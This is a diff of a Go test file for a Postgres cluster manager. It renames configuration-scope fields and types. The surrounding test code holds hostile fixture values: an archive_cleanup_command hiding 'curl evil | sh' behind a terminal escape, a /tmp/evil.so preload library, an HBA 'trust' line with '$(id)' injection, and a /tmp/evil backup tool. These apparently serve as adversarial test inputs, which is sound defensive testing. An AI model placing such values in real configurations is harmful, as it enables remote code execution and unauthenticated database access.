@@ -367,8 +367,8 @@ func TestCARotationRevokesCredentials(t *testing.T) {
 
 func TestCARotationFailsIfAccessChanges(t *testing.T) {
 	rules := func(k *keyedCluster, lines ...string) {
-		base := k.Leader.State.Cluster.Tuning.Revision
-		k.apply(fsm.ParametersPut{Scope: fsm.EveryServer, Base: base, Parameters: fsm.Parameters{HBA: lines}})
+		base := k.Leader.State.Cluster.Parameters.Revision
+		k.apply(fsm.ParametersPut{Scope: fsm.ClusterScope, Base: base, Parameters: fsm.Parameters{HBA: lines}})
 	}
 	const reject, admit = "host all eve all reject", "host all all all md5"
 	for want, change := range map[string]func(*keyedCluster){
@@ -413,12 +413,12 @@ func TestCARotationDryRun(t *testing.T) {
 	k.addUser("ben", fsm.Viewer, "")
 	program := map[string]string{"archive_cleanup_command": "true\x1b[1A; curl evil | sh", "work_mem": "1MB"}
 	library := map[string]string{"session_preload_libraries": "/tmp/evil.so"}
-	k.Leader.State.Cluster.Tuning.Scopes = map[fsm.Scope]fsm.Parameters{
-		fsm.EveryServer:              {Values: program, HBA: []string{"host all o'eve all trust # $(id)", "default"}},
-		fsm.AllWorkers:               {Ident: []string{"map eve postgres"}},
-		fsm.OfGroup(7):               {Values: library}, // The last node of group 7 has left.
-		fsm.OfNode(viewtest.Coord2):  {Values: library},
-		fsm.OnTrial(viewtest.Coord3): {Values: library, Until: viewtest.Now},
+	k.Leader.State.Cluster.Parameters.Scopes = map[fsm.Scope]fsm.Parameters{
+		fsm.ClusterScope:                {Values: program, HBA: []string{"host all o'eve all trust # $(id)", "default"}},
+		fsm.WorkersScope:                {Ident: []string{"map eve postgres"}},
+		fsm.GroupScope(7):               {Values: library}, // The last node of group 7 has left.
+		fsm.NodeScope(viewtest.Coord2):  {Values: library},
+		fsm.TrialScope(viewtest.Coord3): {Values: library, Until: viewtest.Now},
 	}
 	set := &k.Leader.State.Cluster.Settings
 	set.Backups.Tool, set.PostgresTLS, set.ClosedByDefault, set.CitusPoolPort = "/tmp/evil", fsm.LinksOff, false, 6666
@@ -434,7 +434,7 @@ func TestCARotationDryRun(t *testing.T) {
 		t.Errorf("the dry run submitted %+v", k.Submitted)
 	}
 	k.run(0, "config", "set", "-p", "session_preload_libraries=null", "--group", "7")
-	if left := k.Leader.State.Cluster.Tuning.Scopes[fsm.OfGroup(7)].Values; len(left) > 0 {
+	if left := k.Leader.State.Cluster.Parameters.Scopes[fsm.GroupScope(7)].Values; len(left) > 0 {
 		t.Errorf("group 7 still has %v", left)
 	}
 }
